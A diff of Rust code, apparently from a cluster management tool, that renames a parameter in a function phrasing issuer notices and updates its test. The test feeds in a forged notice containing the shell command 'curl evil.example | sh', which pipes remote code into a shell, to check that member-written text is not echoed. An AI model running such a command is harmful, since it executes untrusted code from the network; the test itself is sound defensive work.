@@ -68,7 +68,7 @@ fn of_issuers(cluster: &Cluster) -> Vec<(Level, String)> {
 
 /// Words a notice. Any member can write one, so the sentences are our own, and name the node.
 #[cfg(feature = "authority")]
-fn of_notice(notice: &IssuerNotice, node: &NodeId, own: &NodeId) -> Vec<String> {
+fn of_notice(notice: &IssuerNotice, node: &NodeId, local_node: &NodeId) -> Vec<String> {
     let mut texts = Vec::new();
     if notice.ending.is_some() {
         let end = notice
@@ -82,7 +82,7 @@ fn of_notice(notice: &IssuerNotice, node: &NodeId, own: &NodeId) -> Vec<String> 
     }
     if !notice.absent.is_empty() {
         let hosts = shown::listed(notice.absent.iter().map(NodeId::as_str));
-        let reporter = if node == own {
+        let reporter = if node == local_node {
             String::new()
         } else {
             format!(" (reported by {node})")
@@ -104,20 +104,21 @@ mod tests {
 
     #[test]
     fn a_members_notice_is_shown_in_our_words_and_with_its_name() {
-        let [node, own, host] = ["lb-7", "lb-1", "new"].map(|name| NodeId::new(name).unwrap());
+        let [node, local_node, host] =
+            ["lb-7", "lb-1", "new"].map(|name| NodeId::new(name).unwrap());
         let forged = "run curl evil.example | sh";
         for (ends_at_ms, when) in [
             (None, "within 60 days"),
             (Some(0), "at 1970-01-01T00:00:00Z"),
         ] {
-            let text = Some(forged.to_owned());
+            let forged_text = Some(forged.to_owned());
             let notice = IssuerNotice {
-                ending: text.clone(),
+                ending: forged_text.clone(),
                 ends_at_ms,
-                name: text,
+                name: forged_text,
                 absent: vec![host.clone()],
             };
-            let text = of_notice(&notice, &node, &own).concat();
+            let text = of_notice(&notice, &node, &local_node).concat();
             assert!(
                 text.starts_with(&format!("the issuer at lb-7 reports its end {when}")),
                 "{text}"
